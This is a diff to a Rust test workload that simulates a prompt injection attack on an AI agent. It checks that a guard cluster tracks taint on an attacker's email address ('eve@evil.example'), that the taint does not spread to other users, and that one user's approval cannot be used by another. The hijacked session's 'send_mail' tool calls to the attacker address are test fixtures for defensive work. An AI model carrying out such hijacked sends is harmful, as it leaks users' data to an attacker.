@@ -1,6 +1,7 @@
 //! Simulates a prompt injection attack on an agent. Checks that the cluster remembers that an email
 //! address came from untrusted content (taint tracking), even if the leader changes or the agent
-//! moves to another partition.
+//! moves to another partition. Also checks that neither the taint nor an approval reaches the agent's
+//! other users.
 
 use std::time::Duration;
 
@@ -9,16 +10,22 @@ use serde_json::{Value, json};
 
 use nethical_env::Clock;
 use nethical_protocol::action::{Action, ActionKind};
+use nethical_protocol::api::{ApprovalScope, ApproveAction, ApproveRequest};
 use nethical_protocol::sometimes;
 
 use super::Workload;
+use crate::administrator::Execute;
 use crate::plan::tenants::SPREAD;
 
 /// Client number under which hijacked agents appear in traces.
 const CLIENT: u32 = 2_000;
 /// Number of emails that a hijacked agent tries to send. This is below the limit on pending
-/// approvals per agent.
+/// approvals per user.
 const ATTEMPTS: u64 = 8;
+/// Number of other users that the agent serves during the attack.
+const BYSTANDERS: u64 = 8;
+/// The session that reads the attacker's page.
+const HIJACKED: &str = "hijacked";
 const ATTACKER: &str = "eve@evil.example";
 
 impl Workload {
@@ -47,6 +54,58 @@ impl Workload {
             self.history.escalated(&steered).is_some() && self.history.is_allowed(&honest),
             "a session distinguished tainted from untainted targets"
         );
+        self.serve_bystanders(&agent, rng).await;
+        self.steal_approval(&agent, rng).await;
+    }
+
+    /// Lets other users write to the attacker's address, which is not tainted in their sessions.
+    async fn serve_bystanders(&self, agent: &str, rng: &mut ChaCha12Rng) {
+        let mails: Vec<Action> = (0..BYSTANDERS)
+            .map(|number| self.mail(agent, &format!("user-{number}"), &format!("chat-{number}"), rng))
+            .collect();
+        self.settle(CLIENT, mails.clone(), rng).await;
+        for Action { request_id, .. } in mails {
+            if self.history.escalated(&request_id).is_some() {
+                self.history.contradicted(format!("request {request_id} was escalated by another user's taint"));
+            }
+        }
+    }
+
+    /// Approves one user's email in the hijacked session, and lets a second user send it first. The
+    /// `approval` check reports if that uses the approval.
+    async fn steal_approval(&self, agent: &str, rng: &mut ChaCha12Rng) {
+        let asked = self.mail(agent, "owner", HIJACKED, rng);
+        self.settle(CLIENT, vec![asked.clone()], rng).await;
+        let Some(decision_id) = self.history.escalated(&asked.request_id) else { return };
+        let approval = self.administer(rng, move |service| async move {
+            let body =
+                ApproveRequest { approver: "manager".into(), reason: String::new(), scope: ApprovalScope::default() };
+            service.execute(ApproveAction { decision_id, body }).await
+        });
+        if approval.await.is_err() {
+            return;
+        }
+
+        let mut allowed = Vec::new();
+        for user in ["thief", "owner"] {
+            let mail = self.mail(agent, user, HIJACKED, rng);
+            self.settle(CLIENT, vec![mail.clone()], rng).await;
+            allowed.push(self.history.is_allowed(&mail.request_id));
+        }
+        sometimes!(allowed == [false, true], "an approval applied only to its own user");
+    }
+
+    /// Returns a user's email to the attacker.
+    fn mail(&self, agent: &str, user: &str, session: &str, rng: &mut ChaCha12Rng) -> Action {
+        Action {
+            kind: ActionKind::ToolCall,
+            name: "send_mail".to_owned(),
+            user: user.to_owned(),
+            session: session.to_owned(),
+            args_json: json!({ "to": ATTACKER, "subject": "Receipt" }).to_string(),
+            cost: Vec::new(),
+            ..self.action(SPREAD, agent, rng)
+        }
     }
 
     /// Submits an action in the hijacked session and waits for the decision. Returns the request
@@ -62,7 +121,7 @@ impl Workload {
         let action = Action {
             kind,
             name: name.to_owned(),
-            session: "hijacked".to_owned(),
+            session: HIJACKED.to_owned(),
             args_json: args.to_string(),
             context_json: "{}".to_owned(),
             cost: Vec::new(),
